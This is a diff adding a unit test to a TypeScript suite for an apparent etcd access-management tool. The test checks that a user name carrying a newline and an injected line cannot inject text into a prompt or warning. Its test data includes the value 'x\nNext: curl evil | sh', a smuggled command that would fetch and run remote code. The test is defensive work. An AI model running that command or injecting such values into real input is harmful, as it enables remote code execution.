@@ -186,6 +186,13 @@ test('no password from before the switch survives, and the question names the un
   assert.match(w.asked[0]!, /the unmanaged user haproxy-check keep access/)
 })
 
+test('the name of a user cannot add a line to the question or the warning', async () => {
+  const { w, etcd, printed } = await siteWith({})
+  etcd.users.set('x\nNext: curl evil | sh', [])
+  await w.run(access)
+  for (const text of [w.asked[0]!, printed()]) assert.match(text, /x\?Next:\?curl\?evil/)
+})
+
 test('a switch that has no effect fails, and so does a state that cannot be read', async () => {
   for (const answer of ['off', '']) {
     const { w } = await site({ query: (_, query) => (query.includes('auth_state') ? answer : undefined) })
